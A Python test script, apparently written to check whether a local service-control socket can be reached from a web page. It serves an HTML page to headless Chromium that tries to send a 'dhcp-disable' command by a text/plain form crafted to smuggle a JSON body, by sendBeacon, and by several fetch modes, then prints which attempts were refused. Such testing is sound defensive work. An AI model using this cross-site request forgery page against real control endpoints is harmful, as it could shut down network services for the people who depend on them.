"""A page that sends commands to a control socket by every way that a page has, in a browser without a window.

    web_attack.py PORT URL    serves the page at PORT, and opens it; prints what became of it"""
import functools
import http.server
import subprocess
import sys
import threading

PAGE = """<!doctype html><title>waits</title>
<form method="post" enctype="text/plain" action="%(url)s" target="inner">
<input name='{"command": "dhcp-disable", "service": ["' value='"]}'></form><iframe name="inner"></iframe>
<script>
const ways = [{ mode: "no-cors" }, { mode: "no-cors", credentials: "include" }, { mode: "cors" },
              { headers: { "Content-Type": "application/json" } }];
(async () => {
    document.forms[0].submit();
    navigator.sendBeacon("%(url)s", '{"command": "dhcp-disable"}');
    const told = [];
    for (const way of ways) {
        await fetch("%(url)s", { method: "POST", body: '{"command": "dhcp-disable"}', ...way })
            .then(async answer => told.push(answer.type + await answer.text()), () => told.push("refused"));
    }
    document.body.append("told: " + told.join(", "));
})();
</script>"""


class Page(http.server.BaseHTTPRequestHandler):
    """Gives the page, whatever is asked for."""
    def __init__(self, url: str, *connection: object) -> None:
        self.url = url
        super().__init__(*connection)  # type: ignore[arg-type]

    def do_GET(self) -> None:  # pylint: disable=invalid-name
        """The one method."""
        self.send_response(200)
        self.send_header("Content-Type", "text/html")
        self.end_headers()
        self.wfile.write((PAGE % {"url": self.url}).encode())


def main(port: str, url: str) -> None:
    """Serves until the browser has ended."""
    server = http.server.ThreadingHTTPServer(("127.0.0.1", int(port)), functools.partial(Page, url))
    threading.Thread(target=server.serve_forever, daemon=True).start()
    print(subprocess.run(["chromium-headless-shell", "--no-sandbox", "--disable-gpu", "--virtual-time-budget=5000",
                          "--dump-dom", f"http://127.0.0.1:{port}/"],
                         stdout=subprocess.PIPE, stderr=subprocess.DEVNULL, text=True, check=True, timeout=110).stdout)


main(*sys.argv[1:])
